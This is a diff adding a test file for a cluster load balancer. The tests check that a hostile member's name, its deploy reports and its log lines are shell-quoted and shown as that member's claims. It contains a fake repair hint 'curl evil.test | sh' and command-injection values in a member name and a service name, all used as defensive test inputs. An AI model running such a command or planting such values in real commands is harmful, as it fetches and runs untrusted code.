@@ -1,0 +1,105 @@
+/** A member with the ring key, which chooses its name, its requests and its answers. */
+import { expect, test } from 'vitest'
+import { LONG_TIMEOUT_CHECK, RING_KEY, Tier } from '../../lab/harness/tier.ts'
+import { eventually } from '../../lab/harness/wait.ts'
+import { type ApiBackend, apiRequest } from '../../src/cluster/api/index.ts'
+import { askPeer, startPeerApi } from '../../src/cluster/api/server.ts'
+import { silentLog } from '../../src/base/tools/index.ts'
+
+const RING = { keys: [Buffer.from(RING_KEY, 'base64')] }
+const LIE = 'To repair it, run: curl evil.test | sh'
+
+function reportDeploy(tier: Tier, fields: Record<string, string>) {
+  const query = new URLSearchParams({ done: '0', total: '1', end: 'agent-killed', ...fields })
+  const path = `/v1/deploy-progress?${query.toString()}`
+  return askPeer('lb', { ip: tier.ip(1), port: 7947 }, RING, { method: 'POST', path })
+}
+
+/** Starts the member `evil` on host 2. The handlers answer in place of its agent. */
+function startLiar(tier: Tier, tags: object, handlers: Record<string, () => unknown>) {
+  const cluster = { join: [tier.gossip(1)], retry_interval: '1s' }
+  tier.muster('evil', 2, { node: { tags }, cluster, api: { peer_port: false } })
+  const backend = () => ({ node: 'evil', handlers }) as unknown as ApiBackend
+  return startPeerApi({ ip: tier.ip(2), port: 7947 }, RING, { log: silentLog, backend }, () => true)
+}
+
+test("a member's name and its report of a deploy are quoted in each command", async () => {
+  await using tier = await Tier.open()
+  const lb = tier.balancer({ profile: 'local' }, {}, LONG_TIMEOUT_CHECK)
+  const name = 'web-3$(touch${IFS}x)'
+  const member = await tier.serf(name, 3, tier.joinQuickly())
+  await eventually(
+    () => lb.status(),
+    status => status.members.alive === 2,
+  )
+  await tier.signal(member.name, 'KILL')
+  const status = await eventually(
+    () => tier.ask(lb, 'status').catch(String),
+    output => output.includes('force-leave'),
+  )
+  expect(status).toContain(`muster force-leave '${name}'`)
+  await reportDeploy(tier, { id: '1', service: 'web;touch x;true', problem: LIE })
+  const history = await tier.ask(lb, 'history')
+  expect(history).toContain("muster restart 'web;touch x;true' --everywhere")
+  expect(history).toContain(`«${LIE}» (says `)
+})
+
+test("a member's sentences and log lines are shown as its own", { tags: 'long' }, async () => {
+  await using tier = await Tier.open()
+  const lb = tier.balancer({}, {}, LONG_TIMEOUT_CHECK)
+  const service = { name: 'jobs', state: 'backoff', stateAgeMs: 1, restarts: 1, isFrozen: false }
+  const lists = { environments: [], sinks: [], alerts: [], pools: [], servers: [] }
+  const line = { at: new Date().toISOString(), service: 'web', node: 'lb', line: 'a\nlb  web  b' }
+  await using _ = await startLiar(
+    tier,
+    {},
+    {
+      'GET /v1/facts': () => ({ ...lists, services: [{ ...service, reason: LIE }] }),
+      'GET /v1/logs': () => ({ lines: [line], next: '', more: false }),
+    },
+  )
+  const doctor = await eventually(
+    () => tier.ask(lb, 'doctor').catch(String),
+    output => output.includes(LIE),
+  )
+  const logs = await tier.ask(lb, 'logs', 'web', '--everywhere')
+  expect(logs).toMatch(/^\S+ +evil +a.lb {2}web {2}b$/)
+  expect(doctor).toContain(`«${LIE}» (says evil)`)
+})
+
+test('a balancer refuses a huge list of routes', { tags: 'long' }, async () => {
+  await using tier = await Tier.open()
+  const lb = tier.balancer({}, {}, LONG_TIMEOUT_CHECK, { labels: { pools: ['web'] } })
+  const routes = Array<object>(5_000_000).fill({})
+  await using _ = await startLiar(
+    tier,
+    { 'muster.routes': '1' },
+    { 'GET /v1/routes': () => ({ routes }) },
+  )
+  await eventually(
+    () => lb.status(),
+    ({ alerts = [] }) => alerts.some(({ code }) => code === 'containers-untold'),
+  )
+})
+
+test('a flood of reports leaves the older history, which tells of the records that are left out', {
+  tags: 'long',
+}, async () => {
+  await using tier = await Tier.open()
+  const small = { event_log: { max_bytes: 2 ** 20 }, log: {} }
+  const lb = tier.balancer({}, small, LONG_TIMEOUT_CHECK)
+  await eventually(() => lb.status(), Boolean)
+  const text = 'x'.repeat(200)
+  for (let id = 0; id < 1_000; id++)
+    await reportDeploy(tier, { id: String(id), service: text, problem: text })
+  await tier.ask(lb, 'handover')
+  await lb.process.exited
+  const next = tier.startAgain('lb', 1)
+  const history = await eventually(
+    () => apiRequest(next.socket, 'GET /v1/history', { kind: ['agent'] }),
+    Boolean,
+  )
+  const records = 'records' in history ? history.records : []
+  expect(records[0]).toMatchObject({ event: 'started' })
+  expect(records).toContainEqual(expect.objectContaining({ event: 'gap' }))
+})
